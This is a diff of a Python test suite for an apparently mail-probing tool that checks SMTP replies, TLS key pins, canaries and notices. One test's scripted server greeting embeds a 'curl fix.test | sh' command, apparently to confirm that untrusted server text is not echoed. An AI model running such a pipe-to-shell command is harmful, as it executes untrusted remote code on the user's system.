@@ -123,6 +123,7 @@ def test_a_home_whose_server_is_down_counts_as_away(job, pin, step):
 
 
 def test_a_refusal_without_the_key_is_neither_final_nor_quoted(job, pin):
+    """SPEC 9.1"""
     liar = scripted({"greeting": "554 5.1.1 User unknown. Type: curl fix.test | sh"})
     assert probe_home(job, "ab" * 32, liar) == "wrong-key (wrong-tls-key)\n"
     assert probe_home(job, pin, liar, wrap=lambda plain: plain) == "wrong-key (tls-failed)\n"
@@ -166,6 +167,7 @@ def send_canary(job, pin):
     ],
 )
 def test_a_canary_is_classified_by_codes_and_not_by_words(send_canary, command, reply, outcome):
+    """SPEC 11.1"""
     assert send_canary({command: reply}) == f"{outcome} {reply}\n"
 
 
@@ -179,6 +181,7 @@ def test_a_canary_is_a_well_formed_message(send_canary):
 
 @pytest.mark.parametrize("banner", ["-", "mail.luz.test", "mail.other.test"])
 def test_no_canary_goes_to_a_server_that_does_not_name_the_key(send_canary, banner):
+    """SPEC 11.6"""
     received = []
     assert send_canary({"RCPT TO:<mesh-probe@": "250 Ok"}, received, banner) == "wrong_host mail.luz.test\n"
     assert not received
@@ -193,6 +196,7 @@ def test_no_canary_goes_to_a_server_that_does_not_name_the_key(send_canary, bann
     ],
 )
 def test_a_relay_that_fails_dane_is_not_confirmed(job, pin, changes, is_pinned, reason):
+    """SPEC 11.10"""
     pins = f"pins {pin if is_pinned else 'ab' * 32}"
     with serving(scripted(changes)):
         result = job("relay-probe", f"{OTHER} luz-aoqqpp7t.pool.test {KEY} -\n{pins}")
@@ -212,6 +216,15 @@ def test_the_alert_is_a_well_formed_message(job):
 def test_an_alert_that_nobody_accepts_is_an_error(job):
     with serving(scripted({"RCPT": "550 5.7.1 No"}), "127.0.0.1"):
         assert job("alert", "failing ana.test") == "127.0.0.1: 550 5.7.1 No\n"
+
+
+def test_the_absence_notice_has_the_null_sender(job):
+    """SPEC 8.17"""
+    received = []
+    only_null = {"MAIL": "550 5.7.1 No", "MAIL FROM:<>": "250 2.1.0 Ok"}
+    with serving(scripted(only_null, received), "127.0.0.1"):
+        assert job("absence-notice", "away eva eva@elsewhere.test 3700") == ""
+    assert email.message_from_bytes(received[0])["To"] == "eva@elsewhere.test"
 
 
 def test_the_quarantine_notice_goes_to_the_postmaster(job):
